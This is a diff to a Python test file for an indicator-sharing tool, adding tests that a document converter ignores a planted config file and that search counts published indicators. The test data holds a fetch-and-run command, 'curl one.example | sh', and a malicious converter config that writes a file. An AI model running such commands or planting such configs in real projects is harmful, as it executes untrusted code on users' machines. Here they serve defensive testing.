@@ -8,12 +8,13 @@ import io
 import json
 import lzma
 import os
+import shutil
 import subprocess
 import zipfile
 
 import zstandard
 
-from lib import COMITY, NOT_FOUND, OK, check, check_equal, indicator, main, must, story
+from lib import COMITY, NOT_FOUND, OK, check, check_equal, indicator, main, must, skip, story
 
 
 def observed(place, b, joined):
@@ -181,6 +182,36 @@ def containers(place):
                 "a Word document")
     long = place.path("long.log", "x " * 3000000 + "first.example\n45.77.1.9\n")
     check_equal([hit["line"] for hit in a("match", long, "--json").values], [1, 2], "a very long line has one number")
+
+
+@story
+def converters(place):
+    """A converter runs nothing from the current folder, and its settings there have no say."""
+    if not shutil.which("docx2txt"):
+        skip("docx2txt is not installed")
+    word = zipped({"word/document.xml": "<w:document><w:p><w:r><w:t>first[.]example</w:t></w:r></w:p></w:document>",
+                   "word/_rels/document.xml.rels": "<Relationships/>"})
+    place.path("docx2txt.config", "open my $file, '>', '%s'; (config_unzip => '/nonexistent')" % place.path("written"))
+    ran = subprocess.run([os.path.abspath(COMITY), "extract", place.path("report.docx", word), "--json"], cwd=place.path(""),
+                         capture_output=True, check=False)
+    check(b"first.example" in ran.stdout and not os.path.exists(place.path("written")), "the document is read", ran)
+
+
+@story
+def lookups(place):
+    """`search --stdin` counts what is inside a network, and each value of a line that has several."""
+    a, b = place.mesh("agency.a", "agency.b")
+    command = "curl one.example | sh; ping 203.0.113.9"
+    result = a.publish(b"one.example\n203.0.113.9\n203.0.113.64/26\n203.0.0.0/16\n2001:db8::7\n", "TLP:GREEN", [b])
+    check_equal(result.code, OK, "a list is published", result)
+    a.publish_good([indicator("command", pattern="[process:command_line = '%s']" % command)], "TLP:GREEN", [b])
+    empty = ["198.51.%d.0/24" % number for number in range(200)]
+    wanted = [("203.0.113.0/24", 3), ("203.0.113.64/26", 2), ("two.example", 0), ("one.example", 1), ("C2: one[.]example", 1),
+              (command, 1), *((each, 0) for each in empty), ("2001:db8::/32", 1), ("203.0.113.8-9", 2), ("a mutex", 0)]
+    lines = [value for value, _ in wanted[:2]] + ["two.example, one.example"] + [value for value, _ in wanted[4:]]
+    for form, data in (("UTF-8", "\n".join(lines).encode()), ("packed UTF-16", gzip.compress("\r\n".join(lines).encode("utf-16")))):
+        rows = a("search", "--stdin", "--json", input=data).values
+        check_equal([(row["value"], row["count"]) for row in rows], wanted, "counts in the order of the lines, from " + form)
 
 
 @story
